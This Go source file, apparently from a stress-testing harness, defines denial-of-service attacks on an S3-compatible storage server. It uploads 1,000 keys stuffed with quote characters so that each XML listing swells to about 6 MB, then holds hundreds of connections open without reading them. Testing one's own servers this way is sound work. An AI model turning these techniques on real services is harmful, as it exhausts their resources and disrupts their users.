package siege

import (
	"bytes"
	"context"
	"errors"
	"fmt"
	"net"
	"net/http"
	"net/url"
	"strings"
	"sync"
	"time"

	"github.com/minio/minio-go/v7"
)

// listings request 1,000 keys of 1,024 quotes, each of which takes 6 bytes in XML. A response has
// 6 MB.
func listings() []Attack {
	return []Attack{
		{Name: "unread-listing", Connections: 500, PerSecond: 200, Pause: 5 * time.Second, Holds: true, misuse: unreadListing},
		{Name: "listing", Connections: 32, PerSecond: 100, Fast: true, misuse: readListing},
	}
}

func unreadListing(ctx context.Context, t *Target, c net.Conn) int {
	return neverRead(ctx, c, t.ListURL)
}

// readListing reads the response at full speed.
func readListing(_ context.Context, t *Target, c net.Conn) int {
	return send(c, presigned(http.MethodGet, t.ListURL, 0))
}

// prepareListing creates the keys and returns a presigned URL to list them.
func prepareListing(ctx context.Context, c *minio.Client) (*url.URL, error) {
	const bucket, keys, writers = "leaked-listing", 1000, 20
	err := c.MakeBucket(ctx, bucket, minio.MakeBucketOptions{})
	if err != nil && minio.ToErrorResponse(err).Code != minio.BucketAlreadyOwnedByYou {
		return nil, fmt.Errorf("siege: make bucket: %w", err)
	}
	var wg sync.WaitGroup
	failed := make([]error, writers)
	for w := range writers {
		wg.Go(func() {
			for i := w; i < keys && failed[w] == nil; i += writers {
				key := fmt.Sprintf("%04d%s", i, strings.Repeat(`"`, 1020))
				_, failed[w] = c.PutObject(ctx, bucket, key, bytes.NewReader(nil), 0, minio.PutObjectOptions{})
			}
		})
	}
	wg.Wait()
	if err := errors.Join(failed...); err != nil {
		return nil, fmt.Errorf("siege: put keys to list: %w", err)
	}
	return c.Presign(ctx, http.MethodGet, bucket, "", 24*time.Hour, url.Values{"list-type": {"2"}})
}
